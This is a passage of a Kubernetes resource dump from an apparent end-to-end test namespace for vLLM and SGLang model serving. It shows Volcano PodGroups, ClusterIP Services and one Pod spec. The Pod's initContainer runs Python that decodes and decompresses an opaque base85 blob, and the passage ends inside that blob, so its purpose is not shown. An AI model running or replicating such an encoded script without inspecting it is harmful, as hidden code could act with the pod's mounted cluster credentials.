    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: adapter
    uid: af8d786f-c69a-4f9d-929d-b456350ad43b
  uid: 4a5f31a3-0d9a-43de-80fd-143ef209da87
spec:
  minMember: 1
  minResources:
    cpu: "1"
    memory: 6Gi
    nvidia.com/gpu: "1"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: adapter
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 1
status:
  conditions:
  - lastTransitionTime: "2027-01-01T17:35:49Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: f2ad05cd-51a7-4e8e-9c49-935023243a61
    type: Scheduled
  phase: Running
  running: 1
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: cpu
  creationTimestamp: "2027-01-01T17:36:08Z"
  generation: 3
  labels:
    modelinfer.volcano.sh/name: cpu-0
    modelserving.volcano.sh/group-name: cpu-0
    modelserving.volcano.sh/name: cpu
    modelserving.volcano.sh/revision: 5675c9c6f5
  name: cpu-0
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: cpu
    uid: 9ba296a5-fb62-4e57-9b9f-49ba72b66849
  uid: 0404e166-ba31-4b8c-83dc-88c61c823348
spec:
  minMember: 1
  minResources:
    cpu: "1"
    memory: 5Gi
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: cpu
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 1
status:
  conditions:
  - lastTransitionTime: "2027-01-01T17:36:09Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: 7b1db33a-9d1a-441e-8d46-081dd184b70a
    type: Scheduled
  phase: Running
  running: 1
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: experts
  creationTimestamp: "2027-01-01T17:36:16Z"
  generation: 3
  labels:
    modelinfer.volcano.sh/name: experts-0
    modelserving.volcano.sh/group-name: experts-0
    modelserving.volcano.sh/name: experts
    modelserving.volcano.sh/revision: 6f787dfc89
  name: experts-0
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: experts
    uid: 343effb0-b910-4485-a41f-107b0be3bce7
  uid: 342923ba-5892-4445-89c3-09a941e4d2bc
spec:
  minMember: 1
  minResources:
    cpu: "2"
    memory: 12Gi
    nvidia.com/gpu: "2"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: experts
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 1
status:
  conditions:
  - lastTransitionTime: "2027-01-01T17:36:16Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: a1cf6fee-9a16-4dd4-b1a0-7ee21a529dd5
    type: Scheduled
  phase: Running
  running: 1
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: one-gpu
  creationTimestamp: "2027-01-01T17:36:06Z"
  generation: 3
  labels:
    modelinfer.volcano.sh/name: one-gpu-0
    modelserving.volcano.sh/group-name: one-gpu-0
    modelserving.volcano.sh/name: one-gpu
    modelserving.volcano.sh/revision: 86c7959bf5
  name: one-gpu-0
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: one-gpu
    uid: 798a3b5d-1c7a-408a-8233-74c731d6f525
  uid: ff7c6a12-8470-4594-a752-88c3738a0e2b
spec:
  minMember: 1
  minResources:
    cpu: "1"
    memory: 6Gi
    nvidia.com/gpu: "1"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: one-gpu
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 1
status:
  conditions:
  - lastTransitionTime: "2027-01-01T17:36:06Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: fa44951f-3efa-42f5-8736-aed56b72db09
    type: Scheduled
  phase: Running
  running: 1
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: own-bucket
  creationTimestamp: "2027-01-01T17:35:50Z"
  generation: 3
  labels:
    modelinfer.volcano.sh/name: own-bucket-0
    modelserving.volcano.sh/group-name: own-bucket-0
    modelserving.volcano.sh/name: own-bucket
    modelserving.volcano.sh/revision: 66b67cc59
  name: own-bucket-0
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: own-bucket
    uid: 0c2d6569-7134-44a5-9492-f7af68d61a6a
  uid: 2e8a0b80-14a8-4ee8-bee4-abde37ed1c0a
spec:
  minMember: 1
  minResources:
    cpu: "1"
    memory: 6Gi
    nvidia.com/gpu: "1"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: own-bucket
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 1
status:
  conditions:
  - lastTransitionTime: "2027-01-01T17:35:51Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: 18e6e6c8-cf5b-4087-9d8f-b66c38fd9302
    type: Scheduled
  phase: Running
  running: 1
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: own-claim
  creationTimestamp: "2027-01-01T17:35:51Z"
  generation: 5
  labels:
    modelinfer.volcano.sh/name: own-claim-0
    modelserving.volcano.sh/group-name: own-claim-0
    modelserving.volcano.sh/name: own-claim
    modelserving.volcano.sh/revision: 5c99df4498
  name: own-claim-0
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: own-claim
    uid: c5ea7c2c-00f9-4e43-9dc4-cc6073c3bb38
  uid: a1ed7351-189b-4dab-9c3d-f046ed8db11c
spec:
  minMember: 1
  minResources:
    cpu: "1"
    memory: 6Gi
    nvidia.com/gpu: "1"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: own-claim
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 1
status:
  conditions:
  - lastTransitionTime: "2027-01-01T17:35:52Z"
    message: '1/1 tasks in gang unschedulable: pod group is not ready, 1 Pending,
      1 minAvailable; Pending: 1 Unschedulable. Origin reason is own-claim-0-server-0-0:
      0/4 nodes are unavailable: 4 plugin VolumeBinding pre-predicates failed pod
      has unbound immediate PersistentVolumeClaims.'
    reason: NotEnoughResources
    status: "True"
    transitionID: 349aec17-5345-428f-92a5-64797e570564
    type: Unschedulable
  - lastTransitionTime: "2027-01-01T17:36:05Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: de590b19-ba6b-45e1-8c3e-9a5706a03e3b
    type: Scheduled
  phase: Running
  running: 1
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: restricted
  creationTimestamp: "2027-01-01T17:36:12Z"
  generation: 4
  labels:
    modelinfer.volcano.sh/name: restricted-0
    modelserving.volcano.sh/group-name: restricted-0
    modelserving.volcano.sh/name: restricted
    modelserving.volcano.sh/revision: 84c4777bc6
  name: restricted-0
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: restricted
    uid: f5482a6d-4b5b-4b23-b72e-946b32430164
  uid: a744c28b-9733-4991-a842-520950b6cd7a
spec:
  minMember: 1
  minResources:
    cpu: "1"
    memory: 6Gi
    nvidia.com/gpu: "1"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: restricted
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 1
status:
  conditions:
  - lastTransitionTime: "2027-01-01T17:36:12Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: 56ecc39e-a305-4db9-abd6-d05d3924c564
    type: Scheduled
  phase: Running
  running: 1
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: sglang
  creationTimestamp: "2027-01-01T17:36:14Z"
  generation: 3
  labels:
    modelinfer.volcano.sh/name: sglang-0
    modelserving.volcano.sh/group-name: sglang-0
    modelserving.volcano.sh/name: sglang
    modelserving.volcano.sh/revision: 6b57594b75
  name: sglang-0
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: sglang
    uid: af1db15f-7bcd-4d41-86cd-f2c617d3d751
  uid: 98f50033-bf80-4e70-966c-d39106f5eb59
spec:
  minMember: 1
  minResources:
    cpu: "1"
    memory: 6Gi
    nvidia.com/gpu: "1"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: sglang
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 1
status:
  conditions:
  - lastTransitionTime: "2027-01-01T17:36:14Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: e4c7ebdd-b996-41e9-9ca5-8c01e777861d
    type: Scheduled
  phase: Running
  running: 1
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: shared-gpu
  creationTimestamp: "2027-01-01T17:36:18Z"
  generation: 3
  labels:
    modelinfer.volcano.sh/name: shared-gpu-0
    modelserving.volcano.sh/group-name: shared-gpu-0
    modelserving.volcano.sh/name: shared-gpu
    modelserving.volcano.sh/revision: 77b4474d5b
  name: shared-gpu-0
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: shared-gpu
    uid: 5df53f0b-f86d-4683-aefa-779414a7c93f
  uid: e558f0ef-f545-4c74-9fb6-5e0ef7d7b580
spec:
  minMember: 1
  minResources:
    cpu: "1"
    memory: 6Gi
    nvidia.com/gpu: "1"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: shared-gpu
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 1
status:
  conditions:
  - lastTransitionTime: "2027-01-01T17:36:18Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: 27c5fa6a-1dfe-42be-a845-5eb864fa78e7
    type: Scheduled
  phase: Running
  running: 1
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: two-nodes
  creationTimestamp: "2027-01-01T17:36:10Z"
  generation: 4
  labels:
    modelinfer.volcano.sh/name: two-nodes-0
    modelserving.volcano.sh/group-name: two-nodes-0
    modelserving.volcano.sh/name: two-nodes
    modelserving.volcano.sh/revision: 6476d458d9
  name: two-nodes-0
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: two-nodes
    uid: 657c43a7-5cdd-4e5d-8b10-d330b4671290
  uid: b6945434-68f8-4f2b-8e51-473a9e18d8d4
spec:
  minMember: 2
  minResources:
    cpu: "2"
    memory: 12Gi
    nvidia.com/gpu: "2"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: two-nodes
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 2
status:
  conditions:
  - lastTransitionTime: "2027-01-01T17:36:11Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: c7eba3c9-20fb-4c07-bbc2-5bebb7540071
    type: Scheduled
  phase: Running
  running: 2
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-01T17:35:49Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: adapter
  name: adapter
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: adapter
    uid: af8d786f-c69a-4f9d-929d-b456350ad43b
  uid: 7b7df87b-afe8-493c-80ab-70f87de4e4fa
spec:
  clusterIP: 10.96.212.144
  clusterIPs:
  - 10.96.212.144
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: adapter
    modelserving.volcano.sh/role: server
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-01T17:36:08Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: cpu
  name: cpu
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: cpu
    uid: 9ba296a5-fb62-4e57-9b9f-49ba72b66849
  uid: 1bc25e5e-ef50-4a79-9283-e45a4e581f54
spec:
  clusterIP: 10.96.166.127
  clusterIPs:
  - 10.96.166.127
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: cpu
    modelserving.volcano.sh/role: server
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-01T17:36:15Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: experts
  name: experts
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: experts
    uid: 343effb0-b910-4485-a41f-107b0be3bce7
  uid: 3af27764-c297-437f-a31b-c90da5a92e90
spec:
  clusterIP: 10.96.10.1
  clusterIPs:
  - 10.96.10.1
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: experts
    modelserving.volcano.sh/role: server
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-01T17:36:06Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: one-gpu
  name: one-gpu
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: one-gpu
    uid: 798a3b5d-1c7a-408a-8233-74c731d6f525
  uid: b0260994-f948-4204-ba2e-193c0d1d800a
spec:
  clusterIP: 10.96.11.126
  clusterIPs:
  - 10.96.11.126
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: one-gpu
    modelserving.volcano.sh/role: server
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-01T17:35:50Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: own-bucket
  name: own-bucket
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: own-bucket
    uid: 0c2d6569-7134-44a5-9492-f7af68d61a6a
  uid: efbff257-8bac-4f5a-b4dc-aeb4cacb3f7b
spec:
  clusterIP: 10.96.182.2
  clusterIPs:
  - 10.96.182.2
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: own-bucket
    modelserving.volcano.sh/role: server
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-01T17:35:51Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: own-claim
  name: own-claim
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: own-claim
    uid: c5ea7c2c-00f9-4e43-9dc4-cc6073c3bb38
  uid: 848e63fa-e112-45c7-ac14-1928a8824d90
spec:
  clusterIP: 10.96.122.58
  clusterIPs:
  - 10.96.122.58
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: own-claim
    modelserving.volcano.sh/role: server
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-01T17:36:12Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: restricted
  name: restricted
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: restricted
    uid: f5482a6d-4b5b-4b23-b72e-946b32430164
  uid: c820e021-154c-434f-ad92-ea822412876d
spec:
  clusterIP: 10.96.102.244
  clusterIPs:
  - 10.96.102.244
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: restricted
    modelserving.volcano.sh/role: server
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-01T17:36:13Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: sglang
  name: sglang
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: sglang
    uid: af1db15f-7bcd-4d41-86cd-f2c617d3d751
  uid: 47834d09-1140-4199-80da-5dddc8eefa28
spec:
  clusterIP: 10.96.81.231
  clusterIPs:
  - 10.96.81.231
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 30000
    protocol: TCP
    targetPort: 30000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: sglang
    modelserving.volcano.sh/role: server
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-01T17:36:17Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: shared-gpu
  name: shared-gpu
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: shared-gpu
    uid: 5df53f0b-f86d-4683-aefa-779414a7c93f
  uid: 562991f3-45a7-4c14-906b-955e7a2efc17
spec:
  clusterIP: 10.96.196.49
  clusterIPs:
  - 10.96.196.49
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: shared-gpu
    modelserving.volcano.sh/role: server
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-01T17:36:10Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: two-nodes
  name: two-nodes
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: two-nodes
    uid: 657c43a7-5cdd-4e5d-8b10-d330b4671290
  uid: 514e087a-dd6d-4d4b-a07b-d882e1bd4f13
spec:
  clusterIP: 10.96.156.150
  clusterIPs:
  - 10.96.156.150
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: two-nodes
    modelserving.volcano.sh/role: server
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-01T17:36:10Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/group-name: two-nodes-0
    modelserving.volcano.sh/name: two-nodes
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
  name: two-nodes-0-server-0-0
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: two-nodes
    uid: 657c43a7-5cdd-4e5d-8b10-d330b4671290
  uid: 0c6f3a81-b5ff-4ff0-9032-6bcb9d5c54b4
spec:
  clusterIP: None
  clusterIPs:
  - None
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  publishNotReadyAddresses: true
  selector:
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: two-nodes-0
    modelserving.volcano.sh/name: two-nodes
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Pod
metadata:
  annotations:
    gangway.dev/drain-hook: "true"
    scheduling.k8s.io/group-name: adapter-0
    volcano.sh/task-spec: server
  creationTimestamp: "2027-01-01T17:35:49Z"
  generation: 1
  labels:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: adapter-0
    modelserving.volcano.sh/name: adapter
    modelserving.volcano.sh/revision: 7fb74c8f88
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
    modelserving.volcano.sh/role-template-hash: 7c8d9794b8
  name: adapter-0-server-0-0
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: adapter
    uid: af8d786f-c69a-4f9d-929d-b456350ad43b
  uid: e286d2f6-323b-4b11-9e77-418e6f4721e9
spec:
  affinity:
    nodeAffinity:
      requiredDuringSchedulingIgnoredDuringExecution:
        nodeSelectorTerms:
        - matchExpressions:
          - key: nvidia.com/gpu.memory
            operator: Gt
            values:
            - "76184"
        - matchExpressions:
          - key: nvidia.com/gpu.memory
            operator: DoesNotExist
  containers:
  - args:
    - --enable-lora
    - --lora-modules=adapter=/mnt/adapter
    - --max-lora-rank=16
    - --max-model-len=auto
    - --enable-auto-tool-choice
    - --tool-call-parser=hermes
    - --reasoning-parser=qwen3
    - --served-model-name=org/dense
    - --port=8000
    - --enable-prompt-tokens-details
    - --shutdown-timeout=120
    command:
    - vllm
    - serve
    - $(MODEL_PATH)
    env:
    - name: ENTRY_ADDRESS
      value: adapter-0-server-0-0.e2e-4tgpd
    - name: GROUP_SIZE
      value: "1"
    - name: WORKER_INDEX
      value: "0"
    - name: MODEL_PATH
      value: /gangway/volume/weights/org--dense/1111111111111111111111111111111111111111
    - name: HF_HUB_OFFLINE
      value: "1"
    - name: HF_MODULES_CACHE
      value: /gangway/scratch/modules
    - name: VLLM_CACHE_ROOT
      value: /gangway/caches/org--dense/vllm
    - name: SGLANG_DG_CACHE_DIR
      value: /gangway/caches/org--dense/deep_gemm
    - name: TORCHINDUCTOR_CACHE_DIR
      value: /gangway/caches/org--dense/inductor
    - name: TRITON_CACHE_DIR
      value: /gangway/caches/org--dense/triton
    - name: HF_ENDPOINT
      value: http://127.0.0.1:33185
    image: vllm/vllm-openai:v0.36.0
    imagePullPolicy: IfNotPresent
    lifecycle:
      preStop:
        sleep:
          seconds: 30
    name: vllm
    ports:
    - containerPort: 8000
      name: http
      protocol: TCP
    readinessProbe:
      failureThreshold: 3
      httpGet:
        path: /health
        port: 8000
        scheme: HTTP
      periodSeconds: 10
      successThreshold: 1
      timeoutSeconds: 5
    resources:
      limits:
        nvidia.com/gpu: "1"
      requests:
        cpu: "1"
        memory: 6Gi
        nvidia.com/gpu: "1"
    startupProbe:
      failureThreshold: 180
      httpGet:
        path: /health
        port: 8000
        scheme: HTTP
      periodSeconds: 10
      successThreshold: 1
      timeoutSeconds: 5
    terminationMessagePath: /dev/termination-log
    terminationMessagePolicy: FallbackToLogsOnError
    volumeMounts:
    - mountPath: /mnt/adapter
      name: adapter
      readOnly: true
    - mountPath: /dev/shm
      name: dshm
    - mountPath: /gangway/volume
      name: gangway-weights
      readOnly: true
    - mountPath: /gangway/caches
      name: gangway-weights
      subPath: caches
    - mountPath: /gangway/scratch
      name: gangway-scratch
    - mountPath: /var/run/secrets/kubernetes.io/serviceaccount
      name: kube-api-access-8b5n2
      readOnly: true
  dnsPolicy: ClusterFirst
  enableServiceLinks: false
  initContainers:
  - command:
    - python3
    - -c
    - |-
      import base64,zlib
      s=zlib.decompress(base64.b85decode('c-pjAXOrVB68`RA!TSlxqtWKAE7xf+=k(@eyHprjHaik%0ZrJs`R_*qrsSP)d4nXN!_ygeMh}GRz6b84R+h+N)W(rt=}9/-i*,B|WDF=*caxh8WU{Xh2AKF:/;5;_z.d3o#ca#:F!ta;WOfJFu9v.bo1MndOR@1B1}6J@a:b2IM`kPt=Ad=D#kZ3KMCwir%:;pKGA%i?/3n4FFjMupUsj)c%%5v3uW=R091LS8d,rgmzL~lCt=~)}H=|VhBf(.U0OIS(8,-X8wA0/ck!,)(*H:ItEbYUj9aNJF?-McuA11Ia8*23RO}o1pnfFH8+c67oUsqs^(pATm/#GB^XjJvyYE|`80cZRGRj/DZ53w51NNp=GdV:P8We@1i%F4ZB{,iz37b1nk!IixC3dxrdOp.Gaa:w3X7SOM(GYewiQd+51TuH_INx-U?)~)@{c0nAo7xA#u#/2qxB%.qeFTkYJ@ZH*}/*RGJlK#c|lf7WpoH63Wn4E.PVU9djeuR},,T}7tU)X7wasFCgsa`Yj8)LL7esj%X#5_j{a4lWSwSeZuf(YnH+e+oP+JaTPidUj}j%1juV2ZNN.Gr5rtTw=`R?RLgoVjUP=fE@~/HaH#u-{lPQTYj!as^ras|9Kg;9KR5w8ah;%Z@1R.gV!|reV^;r=sZ})FtbsKo`-fqgNpJ2WKNE87Aw+0AU2BlU`l``Qi%HGkm-{|H,__py)Pf`pn.XGOM?a-B@pV(qHWAV@{O+7M9F5gR?VC@k8am9NQCZ{0G;=AYBG@WD1zjP51G57~m.O=;r.QbBcUYksV=55Z3oa!AaaJD6MFX|7%)yUKtOBwH:ru3i^zeWz/M#E!Dp8IncZaDX?pB,#Urz(sVS)zU@Kz9db_i9T~I%/KzvM-f;rG1xgnrLMv!RX#HMGf4W}rZK(|cJ.Nm,JQG1{=we_|/(L^w=cXuT4bD3s)4mdCbcyOj4NBN6=?(!uDkUP=CeSt/4N8^S/MrILCP8!35tH1q#-jz{je*)uyMk^uwNwJG3;(g%T%DCa^B/rQHk%)5:sFI)Wo:@goW!~+sCVxA:u;@bZyIV@2M(0g#!_?}GSt?2`h=Tnf7nax@q*@9,UeXNMid;vIp416PAXc